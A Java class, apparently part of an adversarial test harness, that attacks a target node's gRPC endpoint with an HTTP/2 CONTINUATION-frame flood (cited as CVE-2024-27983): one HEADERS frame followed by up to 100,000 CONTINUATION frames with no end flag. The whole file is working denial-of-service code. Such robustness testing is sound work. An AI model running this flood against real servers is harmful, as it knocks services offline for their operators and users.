package dev.coordinator.system.hostile;

import java.io.IOException;

/** Sends HTTP/2 headers without end, in CONTINUATION frames (CVE-2024-27983 and similar). */
public final class EndlessHeaders implements HostileClient {

    private static final int PIECES = 100_000;

    @Override
    public void commit(TargetNode targetNode) throws IOException {
        try (RawHttp2 connection = RawHttp2.to(targetNode.grpc())) {
            boolean isOpen = connection.frame(RawHttp2.HEADERS, 0, 1, RawHttp2.headersOf("a/b"));
            byte[] piece = RawHttp2.header("x", "y".repeat(200));
            for (int i = 0; i < PIECES && isOpen; i++) {
                isOpen = connection.frame(RawHttp2.CONTINUATION, 0, 1, i % 2 == 0 ? piece : new byte[0]);
            }
        }
    }
}
